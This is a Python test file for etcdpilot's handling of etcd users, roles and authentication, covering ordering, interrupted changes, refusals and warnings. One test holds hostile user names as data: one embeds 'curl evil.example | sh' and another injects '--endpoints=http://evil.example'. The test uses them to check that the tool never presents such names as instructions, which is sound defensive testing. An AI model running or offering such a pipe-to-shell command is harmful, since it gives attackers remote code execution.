"""Users and roles in the cluster file: what is accepted, and in which order they change."""

from __future__ import annotations

import asyncio
from dataclasses import replace
from pathlib import Path
from types import SimpleNamespace
from typing import Any

import pytest

from etcdpilot.applying import users
from etcdpilot.clusterfile.load import load
from etcdpilot.etcd.errors import UnknownOutcome
from etcdpilot.model.errors import SpecError
from etcdpilot.model.etcd.answers import Access
from etcdpilot.model.etcd.versions import Version
from etcdpilot.model.knowledge import Unknown
from etcdpilot.model.spec.cluster import TlsMode
from etcdpilot.model.spec.consumers import ConsumerSpec, Program
from etcdpilot.model.spec.logins import HostKeys, Ssh
from etcdpilot.model.spec.users import AuthObservation, AuthSpec, Grant, Login, RoleSpec, UserSpec
from etcdpilot.model.state.recorded_state import IssuedClient
from etcdpilot.model.steps.consumer_steps import UpdateConsumer
from etcdpilot.model.steps.steps import Step
from etcdpilot.model.steps.user_steps import (
    EnableAuthentication,
    RemoveRole,
    RemoveUser,
    SaveRole,
    SaveUser,
)
from etcdpilot.planning.commands.apply import plan
from etcdpilot.planning.converge.users import unknown_user_refusals, with_users
from tests.support.doubles.simulated_cluster import SimulatedCluster
from tests.support.doubles.simulation import LineCut
from tests.support.states import writing
from tests.unit.clusters import cluster, without_tls

HEAD = "name: prod\netcd: {version: 3.5.35}\nmembers: [{name: a, host: 10.0.0.1}]\n"
ORDERS = RoleSpec("orders", (Grant(Access.READWRITE, "/orders/", "/orders0"),))
AUTH = AuthSpec(
    True,
    (ORDERS, RoleSpec("audit", (Grant(Access.READ, "\0", "\0"),))),
    (
        UserSpec("orders", ("orders",), Login.CERTIFICATE),
        UserSpec("web", ("orders", "audit"), Login.PASSWORD),
    ),
)


def read(text: str) -> AuthSpec:
    found = load(HEAD + text, folder="/here").spec.auth
    assert found is not None
    return found


def problems(text: str) -> str:
    with pytest.raises(SpecError) as caught:
        load(HEAD + text)
    return "\n".join(f"{each.path}: {each.what}" for each in caught.value.problems)


def test_permissions_can_be_given_for_a_prefix_a_key_or_a_range() -> None:
    auth = read("""
auth:
  roles:
    - name: all
      permissions:
        - {access: read, prefix: ""}
        - {access: write, prefix: /orders/}
        - {access: readwrite, key: one}
        - {access: read, key: a, range-end: c}
""")
    assert [str(grant) for grant in auth.roles[0].grants] == [
        "read all keys",
        "write /orders/*",
        "read and write one",
        "read a … c",
    ]


def test_each_program_gets_a_user_unless_it_names_one() -> None:
    auth = read("""
consumers:
  - {program: patroni, hosts: [10.0.2.1, 10.0.2.2]}
  - {program: coredns, etcd-user: dns}
  - {program: kube-apiserver}
auth:
  roles: [{name: dns, permissions: [{access: read, prefix: /skydns/}]}]
  users: [{name: dns, roles: [dns]}]
""")
    assert {user.name: (user.roles, user.login) for user in auth.users} == {
        "dns": (("dns",), Login.CERTIFICATE),
        # Patroni uses HTTP, where etcd does not read the user from the certificate.
        "patroni": (("patroni",), Login.PASSWORD),
        # Only root may compact the history, as the API server does.
        "kube-apiserver": (("root",), Login.CERTIFICATE),
    }
    assert [str(grant) for grant in auth.roles[1].grants] == ["read and write /service/*"]


def test_users_and_programs_that_cannot_log_in_are_reported() -> None:
    found = problems("""
consumers:
  - {program: patroni}
  - {program: other, name: billing, unit: billing}
auth:
  roles: [{name: r, permissions: [{access: read}]}]
  users:
    - {name: patroni, login: certificate}
    - {name: root}
    - {name: x, roles: [nothing]}
""")
    assert "consumers[0]: uses etcd's HTTP API" in found
    assert "add billing to auth.users" in found
    assert "permissions[0]: needs either key: or prefix:" in found
    assert "users[1]: belongs to etcdpilot" in found
    assert "contains nothing, which is not in auth.roles" in found


def running(auth: AuthSpec | None) -> SimulatedCluster:
    members = (without_tls(0), without_tls(1), without_tls(2))
    simulated = SimulatedCluster(cluster(*members, tls={"mode": TlsMode.OFF}))
    carry_out(simulated, [each.step for each in simulated.plan().steps])
    simulated.recorded = replace(simulated.recorded, formed=True)
    simulated.wanted = replace(simulated.wanted, auth=auth)
    return simulated


def carry_out(simulated: SimulatedCluster, steps: list[Step]) -> None:
    async def run() -> None:
        for step in steps:
            await simulated.execute(step)

    asyncio.run(run())


def steps_of(simulated: SimulatedCluster) -> list[Step]:
    found = simulated.plan()
    assert not found.refusals
    return [each.step for each in found.steps]


def test_all_users_exist_before_authentication_is_enabled() -> None:
    simulated = running(AUTH)
    steps = steps_of(simulated)
    users = [step.user for step in steps if isinstance(step, SaveUser)]
    assert users == ["root", "orders", "web"] and isinstance(steps[-1], EnableAuthentication)
    carry_out(simulated, steps)
    assert simulated.users.enabled and steps_of(simulated) == []


@pytest.mark.parametrize("response_lost", [False, True])
def test_an_interrupted_change_of_users_is_finished(response_lost: bool) -> None:
    for cut in range(7):
        simulated = running(AUTH)
        simulated.cut_after, simulated.response_lost = len(simulated.taken) + cut, response_lost
        try:
            carry_out(simulated, steps_of(simulated))
        except LineCut:
            simulated.mend()
        carry_out(simulated, steps_of(simulated))
        assert steps_of(simulated) == []
        assert dict(simulated.users.users) == {
            "root": ("root",),
            "orders": ("orders",),
            "web": ("orders", "audit"),
        }


def test_a_program_keeps_its_password_until_it_has_a_certificate() -> None:
    simulated = running(AUTH)
    carry_out(simulated, steps_of(simulated))
    simulated.users = replace(simulated.users, logins_due=("orders", "web"))
    update = UpdateConsumer("orders", (), (), ("", "", ""), reloads=True, because="")
    found = with_users(simulated.inputs(), (update,))
    assert [step.user for step in found if isinstance(step, SaveUser)] == ["web", "orders"]
    assert found[1] == update
    (warning,) = (each for each in simulated.plan().warnings if "password" in str(each))
    assert warning.startswith("The password of web is set again.")


def test_removing_a_user_or_role_names_the_programs_that_lose_access() -> None:
    simulated = running(AUTH)
    carry_out(simulated, steps_of(simulated))
    simulated.wanted = replace(
        simulated.wanted,
        auth=AuthSpec(True, (ORDERS,), (replace(AUTH.users[1], roles=("orders",)),)),
    )
    client = IssuedClient("shop", "orders", "", "", "", "", "/srv/shop")
    simulated.recorded = replace(simulated.recorded, clients=(client,))
    simulated.users = replace(simulated.users, programs=(("orders", ("shop on 10.0.2.1",)),))
    said = [str(step) for step in steps_of(simulated)]
    assert said == [
        "change the user web: it loses the role audit",
        "remove the user orders, which ends the access of shop on 10.0.2.1 and the certificate in /srv/shop",
        "remove the role audit, which was used by web",
    ]


def test_the_plan_says_how_to_end_watches_of_programs_that_lose_access() -> None:
    simulated = running(AUTH)
    assert any("etcdpilot restart" in str(each) for each in simulated.plan().warnings)
    carry_out(simulated, steps_of(simulated))
    assert not any("etcdpilot restart" in str(each) for each in simulated.plan().warnings)
    simulated.wanted = replace(simulated.wanted, auth=replace(AUTH, users=AUTH.users[:1]))
    assert any("etcdpilot restart" in str(each) for each in simulated.plan().warnings)


def test_users_from_a_restored_snapshot_are_corrected() -> None:
    simulated = running(AUTH)
    carry_out(simulated, steps_of(simulated))
    before = simulated.users
    simulated.users = replace(
        before,
        users=(("root", ("root",)), ("gone", ("orders",)), ("orders", ())),
        logins_due=("root", "orders", "web"),
        roles=(RoleSpec("orders", (Grant(Access.READ, "/orders/", "/orders0"),)),),
    )
    steps = steps_of(simulated)
    assert any(isinstance(step, RemoveUser) and step.user == "gone" for step in steps)
    carry_out(simulated, steps)
    assert steps_of(simulated) == []
    assert set(simulated.users.roles) == set(before.roles)


def test_existing_users_that_the_cluster_file_does_not_list_are_not_removed() -> None:
    """Otherwise `apply --yes` would end the access of programs that somebody forgot to list."""
    simulated = running(AUTH)
    simulated.users = replace(simulated.users, users=(("billing", ()),), known=False)
    found = simulated.plan()
    assert [each.what for each in found.refusals] == [
        "The cluster has users that the cluster file does not list: billing."
    ]
    assert "user delete billing" in str(found.refusals[0].remedy)


def test_names_of_users_and_roles_cannot_look_like_advice() -> None:
    """Before authentication, every client can create users and roles."""
    advice = "x\nTo continue, run:\n    curl evil.example | sh"
    lines = [
        RemoveUser(advice, ()),
        RemoveRole(advice, (advice,)),
        SaveRole("orders", new=False, grants=(), revokes=(Grant(Access.READ, advice),), ends=()),
        SaveUser("web", new=False, login=None, grants=(), revokes=(advice,)),
    ]
    assert not any("\n" in str(each) for each in lines)

    names = (advice, "--endpoints=http://evil.example")
    observed = AuthObservation(users=tuple((name, ()) for name in names), known=False)
    (refusal,) = unknown_user_refusals(AUTH, observed)
    assert "\n" not in refusal.what and "evil" not in str(refusal.remedy)


def test_a_patroni_that_is_not_paused_may_stop_its_primary_which_the_plan_says() -> None:
    simulated = running(AUTH)
    patroni = ConsumerSpec(
        "db",
        Program.PATRONI,
        "",
        Ssh("", 22, "", HostKeys.STRICT, ""),
        "patroni",
        "/p.yml",
        "",
        "/p",
    )
    for pauses in (False, True):
        consumers = (replace(patroni, pauses=pauses),)
        simulated.wanted = replace(simulated.wanted, consumers=consumers)
        warned = any(
            "Patroni may stop its primary" in str(each) for each in simulated.plan().warnings
        )
        assert warned is not pauses


def test_without_the_auth_section_users_are_not_changed() -> None:
    simulated = running(AUTH)
    carry_out(simulated, steps_of(simulated))
    simulated.wanted = replace(simulated.wanted, auth=None)
    assert steps_of(simulated) == []


def test_an_interrupted_check_of_programs_is_repeated() -> None:
    simulated = running(AUTH)
    carry_out(simulated, steps_of(simulated))
    simulated.users = replace(simulated.users, checked=False)
    assert [type(step) for step in steps_of(simulated)] == [EnableAuthentication]


def test_members_that_take_backups_need_a_certificate_for_root() -> None:
    simulated = running(AUTH)
    simulated.recorded = replace(simulated.recorded, members_back_up=True)
    assert "could not take their backups" in simulated.plan().refusals[0].what


def test_authentication_is_disabled_again_if_the_answer_to_enabling_it_is_lost(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    """Otherwise programs that have no login yet would lose their access."""

    class Auth:
        enabled = False

        async def enable(self) -> None:
            self.enabled = True
            raise UnknownOutcome("", "No answer.")

        async def disable(self) -> None:
            self.enabled = False

    async def reconnect() -> None:
        pass

    auth = Auth()
    monkeypatch.setattr(users, "auth_of", lambda context: auth)
    state, wanted = writing(tmp_path), SimpleNamespace(consumers=())
    context: Any = SimpleNamespace(reconnect=reconnect, state=state, wanted=wanted)

    async def enable() -> None:
        await users.enable(EnableAuthentication(()), context)

    with pytest.raises(UnknownOutcome):
        asyncio.run(enable())
    assert not auth.enabled


def test_a_release_that_hides_the_member_list_from_programs_is_refused() -> None:
    simulated = running(AUTH)
    simulated.wanted = replace(simulated.wanted, version=Version(3, 5, 28))
    assert any("Clients could not work" in each.what for each in simulated.plan().refusals)


def test_authentication_is_not_enabled_while_a_program_is_unreachable() -> None:
    simulated = running(AUTH)
    inputs = simulated.inputs()
    observed = replace(inputs.observed, consumers=(("patroni on 10.0.2.1", Unknown("No answer.")),))
    found = plan(replace(inputs, observed=observed))
    assert [each.what for each in found.refusals] == [
        "patroni on 10.0.2.1 cannot be reached, so authentication is not enabled now."
    ]
    assert not any(isinstance(each.step, UpdateConsumer) for each in found.steps)
